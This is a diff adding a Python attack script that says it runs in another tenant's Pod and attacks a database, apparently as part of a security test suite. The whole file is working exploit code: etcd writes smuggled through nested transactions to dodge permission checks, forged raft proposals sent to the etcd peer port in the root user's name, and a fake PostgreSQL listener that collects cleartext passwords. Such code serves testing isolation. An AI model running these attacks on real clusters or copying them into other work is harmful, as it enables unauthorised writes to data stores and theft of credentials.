@@ -1,0 +1,103 @@
+"""Runs in a Pod of a stranger, and attacks a database. It reads a line of JSON with the name of an attack, its
+arguments, and ``pem``: a certificate with its key, or nothing. It prints what it has achieved."""
+
+from __future__ import annotations
+
+import base64
+import json
+import socket
+import ssl
+import struct
+import sys
+import tempfile
+import threading
+from contextlib import suppress
+from http.client import HTTPConnection, HTTPException, HTTPResponse, HTTPSConnection
+
+_SECONDS = 5
+_SSL_REQUEST, _GSS_REQUEST = 80877103, 80877104
+
+
+def make_context(protocol: ssl._SSLMethod, pem: str) -> ssl.SSLContext:
+    context = ssl.SSLContext(protocol)
+    context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
+    if pem:
+        with tempfile.NamedTemporaryFile("w") as file:
+            file.write(pem)
+            file.flush()
+            context.load_cert_chain(file.name)
+    return context
+
+
+def send(address: str, path: str, pem: str, body: bytes | None = None, **headers: str) -> HTTPResponse:
+    """With TLS, and if the server has none, without."""
+    method, context = "GET" if body is None else "POST", make_context(ssl.PROTOCOL_TLS_CLIENT, pem)
+    names = {name.replace("_", "-"): value for name, value in headers.items()}
+    with suppress(OSError, HTTPException):
+        secure = HTTPSConnection(address, timeout=_SECONDS, context=context)
+        secure.request(method, path, body, names)
+        return secure.getresponse()
+    plain = HTTPConnection(address, timeout=_SECONDS)
+    plain.request(method, path, body, names)
+    return plain.getresponse()
+
+
+def put_in_nested_transaction(pem: str, host: str, key: str) -> None:
+    """etcd does not check the rights for it."""
+    put = {"request_put": {"key": base64.b64encode(key.encode()).decode(), "value": "eA=="}}
+    body = json.dumps({"success": [{"request_txn": {"success": [put]}}]}).encode()
+    print(send(f"{host}:2379", "/v3/kv/txn", pem, body).status)
+
+
+def encode(number: int, value: int | bytes) -> bytes:
+    """A field of Protocol Buffers."""
+
+    def encode_number(rest: int) -> bytes:
+        return bytes([rest]) if rest < 128 else bytes([rest & 127 | 128]) + encode_number(rest >> 7)
+
+    if isinstance(value, int):
+        return encode_number(number << 3) + encode_number(value)
+    return encode_number(number << 3 | 2) + encode_number(len(value)) + value
+
+
+def propose_as_member(pem: str, host: str, key: str) -> None:
+    """In the name of the user root."""
+    answer = send(f"{host}:2380", "/members", pem)
+    cluster, ids = answer.getheader("X-Etcd-Cluster-ID", ""), [each["id"] for each in json.load(answer)]
+    header = encode(1, 4711) + encode(2, b"root") + encode(3, 2**30)
+    request = encode(100, header) + encode(4, encode(1, key.encode()) + encode(2, b"x"))
+    versions = {"X_Server_Version": "3.6.0", "X_Min_Cluster_Version": "3.0.0"}
+    for receiver in ids:  # it does not say which one it is
+        message = encode(1, 2) + encode(2, receiver) + encode(3, ids[-1]) + encode(7, encode(4, request))
+        print(send(f"{host}:2380", "/raft", pem, message, X_Etcd_Cluster_ID=cluster, **versions).status)
+
+
+def ask_for_password(connection: socket.socket, pem: str) -> None:
+    """As PostgreSQL does for the method password."""
+    print("asked", flush=True)
+    with suppress(OSError, struct.error):
+        connection.settimeout(_SECONDS)
+        while (code := struct.unpack("!ii", connection.recv(1000)[:8])[1]) in (_SSL_REQUEST, _GSS_REQUEST):
+            has_tls = bool(pem) and code == _SSL_REQUEST
+            connection.sendall(b"S" if has_tls else b"N")
+            if has_tls:
+                connection = make_context(ssl.PROTOCOL_TLS_SERVER, pem).wrap_socket(connection, server_side=True)
+        connection.sendall(b"R" + struct.pack("!ii", 8, 3))
+        if password := connection.recv(1000)[5:-1]:
+            print("password", password.decode(errors="replace"), flush=True)
+    connection.close()
+
+
+def pretend_to_be_member(pem: str, seconds: float) -> None:
+    with socket.create_server(("", 5432)) as server:
+        threading.Timer(seconds, server.shutdown, [socket.SHUT_RDWR]).start()
+        while True:
+            threading.Thread(target=ask_for_password, args=[server.accept()[0], pem], daemon=True).start()
+
+
+if __name__ == "__main__":
+    options = json.loads(sys.stdin.readline())
+    try:
+        globals()[options.pop("attack")](**options)
+    except (OSError, HTTPException, ValueError) as problem:
+        print("ended:", repr(problem))
